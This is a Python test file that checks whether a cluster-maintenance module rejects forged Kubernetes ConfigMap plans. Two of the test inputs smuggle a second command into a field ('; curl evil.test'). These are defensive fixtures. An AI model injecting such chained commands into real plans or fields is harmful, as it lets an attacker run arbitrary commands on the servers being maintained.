"""A resumed maintenance plan erases servers, and anyone with access to the cluster can write it."""

from __future__ import annotations

import pytest
from lightkube.models.meta_v1 import ObjectMeta
from lightkube.resources.core_v1 import ConfigMap

from honeydue.ops.cluster.maintenance import ForgedPlanError, unfinished
from tests.support.fake_cluster import FakeCluster


@pytest.mark.parametrize(
    "data",
    [
        {"verb": "restart", "honeydue-1": "rebuild 1"},
        {"verb": "replace honeydue-1", "honeydue-2": "rebuild 2"},
        {"verb": "replace", "honeydue-2": "rebuild 2"},
        {"verb": "upgrade", "database": "rebuild 1"},
        {"verb": "upgrade", "k3s": "v1.36.5+k3s1; curl evil.test", "honeydue-1": "rebuild 1"},
        {"verb": "restart; curl evil.test"},
    ],
)
def test_a_plan_that_does_more_than_its_command_is_rejected(data: dict[str, str]) -> None:
    cluster = FakeCluster()
    plan = ConfigMap(metadata=ObjectMeta(name="node-maintenance"), data=data)
    cluster.create(plan, "kube-system")
    with pytest.raises(ForgedPlanError):
        unfinished(cluster)
